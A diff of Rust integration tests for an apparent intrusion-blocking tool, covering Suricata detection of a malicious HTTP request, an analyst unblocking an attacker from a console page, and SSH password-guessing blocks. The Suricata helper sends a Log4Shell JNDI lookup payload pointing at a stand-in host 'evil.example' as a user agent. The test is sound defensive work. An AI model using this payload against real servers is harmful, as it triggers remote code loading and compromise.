@@ -15,6 +15,7 @@ use tempfile::TempDir;
 use tokio::io::AsyncReadExt as _;
 use tokio::time::timeout;
 
+use super::console::in_browser;
 use super::network::Network;
 use super::{Table, violation};
 use crate::cluster::TIMEOUT;
@@ -190,6 +191,19 @@ impl Host {
         Ok(())
     }
 
+    /// Starts Suricata, and lets the attacker send an exploit that gets it blocked.
+    async fn exploit(&mut self) -> Result<Table, TestError> {
+        let rule = format!("alert http any any -> $HOME_NET any (msg:\"{SIGNATURE}\"; {RULE_OPTIONS})\n");
+        fs::write(self.folder.join("local.rules"), rule)?;
+        fs::create_dir(self.folder.join("logs"))?;
+        self.start_script("suricata", SURICATA)?;
+        self.await_text("suricata.log", "Engine started").await?;
+        self.protect("--suricata logs/eve.json", FOLLOWING).await?;
+        self.browse(NEIGHBOUR, "Mozilla/5.0").await?;
+        self.browse(ATTACKER, "${jndi:ldap://evil.example/a}").await?;
+        self.expect_block("suricata", SIGNATURE).await
+    }
+
     async fn start_sshd(&mut self, options: &str) -> Result<(), TestError> {
         self.start_script("rsyslog", RSYSLOG)?;
         self.until("rsyslog listens", |host| Ok(host.folder.join("syslog").exists())).await?;
@@ -250,18 +264,29 @@ impl Host {
 /// Suricata sees an exploit in a request.
 pub async fn suricata(plan: &Plan) -> Result<Table, TestError> {
     run(plan, async |host| {
-        let rule = format!("alert http any any -> $HOME_NET any (msg:\"{SIGNATURE}\"; {RULE_OPTIONS})\n");
-        fs::write(host.folder.join("local.rules"), rule)?;
-        fs::create_dir(host.folder.join("logs"))?;
-        host.start_script("suricata", SURICATA)?;
-        host.await_text("suricata.log", "Engine started").await?;
-        host.protect("--suricata logs/eve.json", FOLLOWING).await?;
-        host.browse(NEIGHBOUR, "Mozilla/5.0").await?;
-        host.browse(ATTACKER, "${jndi:ldap://evil.example/a}").await?;
-        let table = host.expect_block("suricata", SIGNATURE).await?;
+        let table = host.exploit().await?;
         host.browse(NEIGHBOUR, "Mozilla/5.0").await?;
 
         host.take_back().await?;
+        host.browse(ATTACKER, "Mozilla/5.0").await?;
+        Ok(table)
+    })
+    .await
+}
+
+/// An analyst ends such a block in the console that `dev` has printed.
+pub async fn unblock(plan: &Plan) -> Result<Table, TestError> {
+    run(plan, async |host| {
+        let table = host.exploit().await?;
+
+        let printed = host.read("dev.log");
+        let blocked = ATTACKER.to_string();
+        let variables =
+            [("DEV_OUTPUT", printed.as_str()), ("BLOCKED", blocked.as_str()), ("TITLE", SIGNATURE)];
+        in_browser(plan, "unblock", &variables).await?;
+
+        // The page has said that the agent has followed, so the scenario does not wait.
+        ensure(host.network.passes(ATTACKER)?, || "the packets are still dropped".into())?;
         host.browse(ATTACKER, "Mozilla/5.0").await?;
         Ok(table)
     })
@@ -278,7 +303,7 @@ pub async fn sshd(plan: &Plan) -> Result<Table, TestError> {
             host.log_in(ATTACKER, &format!("x from {NEIGHBOUR} port 22"), "guess")?;
         }
         host.await_text("auth.log", &format!("Invalid user x from {NEIGHBOUR} port 22 from")).await?;
-        let table = host.guess_passwords("sshd", "Failed SSH login as alice").await?;
+        let table = host.guess_passwords("sshd", "Failed SSH login").await?;
 
         host.take_back().await?;
         ensure(host.log_in(ATTACKER, "alice", "secret")?, || "a false positive cannot log in".into())?;
@@ -300,7 +325,7 @@ pub async fn sshd_keys(plan: &Plan) -> Result<Table, TestError> {
             ensure(!host.offer_keys(ATTACKER, 3)?, || "sshd accepts a wrong key".into())?;
         }
 
-        let table = host.expect_block("sshd", "Failed SSH login as alice").await?;
+        let table = host.expect_block("sshd", "Failed SSH login").await?;
         ensure(host.offer_keys(NEIGHBOUR, 4)?, || "the neighbour cannot log in".into())?;
         Ok(table)
     })
